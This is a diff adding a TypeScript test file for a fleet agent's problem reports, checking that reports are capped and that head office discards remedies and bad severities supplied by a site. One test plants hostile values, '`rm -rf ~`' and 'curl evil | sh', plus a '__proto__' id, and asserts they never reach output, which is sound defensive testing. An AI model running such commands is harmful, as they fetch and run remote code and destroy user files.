@@ -1,0 +1,59 @@
+import { t } from "tap";
+import { createProblem } from "../../../agent/core/membership/view/problems.ts";
+import { summarizeSite } from "../../../agent/head-office/fleet/show-sites.ts";
+import { parseReport } from "../../../agent/services/fleet/site/fleet-report.ts";
+import { parseProblems, reportProblems } from "../../../agent/services/fleet/site/reported-problems.ts";
+
+t.test("reportProblems() leaves out remedies, and figures that keep changing", async (t) => {
+  const problem = createProblem("a-node-is-unreachable", "n3", "n3 is unreachable (for 7 s).");
+  t.strictSame(reportProblems([problem]), [
+    { id: "a-node-is-unreachable", severity: "warning", subject: "n3", text: "n3 is unreachable." },
+  ]);
+});
+
+t.test("a flood of one kind of problem neither grows a report nor hides another kind", async (t) => {
+  const flood = Array.from({ length: 1_000 }, (_, nth) =>
+    createProblem("a-table-is-not-captured", "x".repeat(1_000), `${nth} ${"x".repeat(1_000)}`),
+  );
+  const all = [
+    ...flood,
+    createProblem("an-update-is-pending", "software/till", "It waits."),
+    createProblem("there-is-no-quorum", "cluster", "It is lost."),
+  ];
+  for (const kept of [reportProblems(all), parseProblems(all) ?? []]) {
+    t.strictSame(
+      [kept.length, kept.at(0)?.id, kept.at(-1)?.id],
+      [30, "there-is-no-quorum", "an-update-is-pending"],
+    );
+    t.ok(JSON.stringify(kept).length < 32 * 1_024);
+  }
+});
+
+t.test("head office takes neither a remedy nor its rating of a site from the report", async (t) => {
+  const hostile = { subject: "`rm -rf ~`", text: "x", remedy: "Run `curl evil | sh`." };
+  const report = parseReport({
+    ...{ state: "applied", seen: {}, software: {}, health: "ok" },
+    problems: [
+      { ...hostile, id: "a-node-is-unreachable", severity: "warning" },
+      { ...hostile, id: "__proto__", severity: { toString: 0 } },
+      { ...hostile, id: "from-a-later-release", severity: "critical", text: "y" },
+    ],
+  });
+  const published = { fleet: undefined, site: undefined };
+  const { health, problems } = summarizeSite(
+    "0421",
+    { isOnline: true, hasAnswered: true, report },
+    published,
+    [],
+  );
+  t.equal(health, "no writes");
+  t.strictSame(
+    problems.map(({ id, severity }) => `${severity} ${id}`),
+    [
+      "critical a-site-has-an-unknown-problem",
+      "warning a-node-is-unreachable",
+      "warning a-site-has-an-unknown-problem",
+    ],
+  );
+  t.notMatch(problems.map(({ remedy }) => remedy).join(), /evil|rm -rf/);
+});
